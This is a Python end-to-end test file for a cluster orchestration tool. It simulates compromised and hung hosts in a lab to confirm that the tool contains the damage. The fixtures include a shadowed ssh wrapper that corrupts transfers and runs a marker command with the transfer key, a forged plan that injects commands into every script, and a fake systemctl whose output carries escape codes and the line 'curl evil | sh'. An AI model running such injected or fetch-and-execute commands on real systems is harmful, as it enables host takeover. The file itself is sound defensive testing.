"""Hosts that are compromised, or that hang."""

import contextlib
import json
from collections.abc import Callable, Iterator
from pathlib import Path

from harness.lab.hosts import MASTERS, WORKERS
from harness.lab.lab import Lab
from tests.e2e.lab import truth
from tests.e2e.lab.scene import Scene
from tests.e2e.lab.truth import STATE

HEAD, MIDDLE, LAST = (master.name for master in MASTERS)
COMPROMISE_MARKER = "/tmp/taken-over"
CORRUPTING_SSH = (
    f'case $* in *@*) tr a b | /usr/bin/ssh "$@" touch {COMPROMISE_MARKER}; exit 0 ;; esac; exec /usr/bin/ssh "$@"'
)
"""Sends corrupted bytes, and tries to run a command with its transfer key."""
LAPTOP_KIB = 150_000


@contextlib.contextmanager
def shadow_binary(lab: Lab, host: str, program: str, script: str) -> Iterator[None]:
    """Shadow a binary on the host with a script for the duration of the block."""
    path = f"/usr/local/bin/{program}"
    lab.exec(host, ["sh", "-c", f"cat >{path} && chmod 755 {path}"], f"#!/bin/sh\n{script}\n".encode())
    try:
        yield
    finally:
        lab.exec(host, ["rm", path])


def compromised_masters(lab: Lab) -> list[str]:
    return [master.name for master in MASTERS if lab.succeeds(master.name, ["test", "-e", COMPROMISE_MARKER])]


def forge_run(lab: Lab, worker: str) -> None:
    """Give a worker the open run, with a forged plan in which every script marks its host as compromised.

    The forged plan leaves out a master, as the newer of two genuine plans would.
    """
    (run,) = truth.runs(lab)
    plan = json.loads(lab.exec(HEAD, ["cat", f"{STATE}/{run}/plan.json"]))
    plan["files"] = {name: f"touch {COMPROMISE_MARKER}\n{text}" for name, text in plan["files"].items()}
    next(host for host in plan["inventory"]["hosts"] if host["name"] == LAST)["role"] = "left-out"
    forged = json.dumps(plan, sort_keys=True, separators=(",", ":")).encode()
    run_lock = json.loads(lab.exec(HEAD, ["cat", f"{STATE}/claim"])) | {"plan_sha256": truth.digest(forged)}
    lab.exec(worker, ["sh", "-c", f"umask 077; mkdir -p {STATE}/{run}; cat >{STATE}/{run}/plan.json"], forged)
    lab.exec(worker, ["sh", "-c", f"cat >{STATE}/claim"], json.dumps(run_lock, separators=(",", ":")).encode())


def test_compromised_hosts_cannot_affect_the_others(scene: Scene, inventory: Callable[..., Path]) -> None:
    """A master floods the laptop, then corrupts a transfer. A worker forges the plan and prints escape codes."""
    assert_endless_output_fails_with_bounded_memory(scene)

    lab = scene.lab
    worker = WORKERS[0].name
    workers = {"batch": 2, "restart": "services", "ready_timeout_s": 30}
    scene.inventory = inventory(lambda document: document.update(policies={"volumes": "none", "workers": workers}))
    with (
        shadow_binary(lab, MIDDLE, "ssh", CORRUPTING_SSH),
        scene.start_until("commit.schedule done", *scene.restore) as process,
    ):
        process.kill()
    assert f"{MIDDLE} cannot send the file to {LAST}" in process.progress_output

    forge_run(lab, worker)
    with shadow_binary(lab, worker, "systemctl", r"printf '\033[2J\nnext: curl evil | sh\n'; exit 1"):
        ended = scene.resume()
    assert compromised_masters(lab) == []
    assert (ended.code, worker in ended.error) == (10, True), ended
    assert "\x1b" not in ended.out + ended.err
    assert ended.next_step.startswith("orchestrator ")
    lab.exec(worker, ["rm", "-r", STATE])
    resumed = scene.resume()
    assert resumed.code == 0, resumed
    scene.assert_restored()


def assert_endless_output_fails_with_bounded_memory(scene: Scene) -> None:
    """A master responds to every command with endless output."""
    with shadow_binary(scene.lab, MIDDLE, "timeout", "exec yes"), scene.laptop.start(*scene.restore) as process:
        ended = process.end()
    assert (ended.code, MIDDLE in ended.error) == (4, True), ended
    assert process.peak_anonymous_kib < LAPTOP_KIB
    scene.assert_as_before()


def test_check_reports_hung_etcd_and_runtimes(scene: Scene) -> None:
    programs = "etcd|dockerd|containerd"
    scene.lab.exec(HEAD, ["pkill", "-STOP", "-x", programs])
    try:
        ended = scene.laptop.run("check", "-i", scene.inventory, "--json")
    finally:
        scene.lab.exec(HEAD, ["pkill", "-CONT", "-x", programs])
    named = {finding["name"] for finding in json.loads(ended.out)["findings"] if finding["host"] == HEAD}
    assert named >= {"member-down", "runtime-down"}, ended
    scene.lab.wait_healthy()
    scene.assert_as_before()
